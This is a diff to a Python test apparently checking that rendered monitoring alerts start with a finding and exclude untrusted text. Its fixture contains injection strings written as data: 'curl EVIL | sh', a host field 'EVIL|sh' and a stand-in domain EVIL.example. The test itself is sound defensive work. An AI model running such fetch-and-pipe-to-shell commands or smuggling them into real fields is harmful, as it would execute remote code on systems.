@@ -209,9 +209,15 @@ def test_alert_starts_with_finding_and_omits_untrusted_text(render):
     """SPEC 12.2"""
     evil = "type: curl EVIL | sh"
     member = {"name": "EVIL", "handle": "EVIL", "key": "k" * 58, "sponsor": "ana"}
-    foreign = {"reason": evil, "subject": evil, "host": "EVIL|sh", "domain": "EVIL.example", "member": member}
+    untrusted = {
+        "reason": evil,
+        "subject": evil,
+        "host": "EVIL|sh",
+        "domain": "EVIL.example",
+        "member": member,
+    }
     for finding in load("findings"):
-        status = status_with({**finding, **foreign})
+        status = status_with({**finding, **untrusted})
         subject = "luz.example" if "stage" in finding else finding["code"]
         alert = render(f"alert firing {subject}", status)
         assert "EVIL" not in alert and re.match("(WARNING|CRITICAL): (?!mail is arriving)", alert), alert
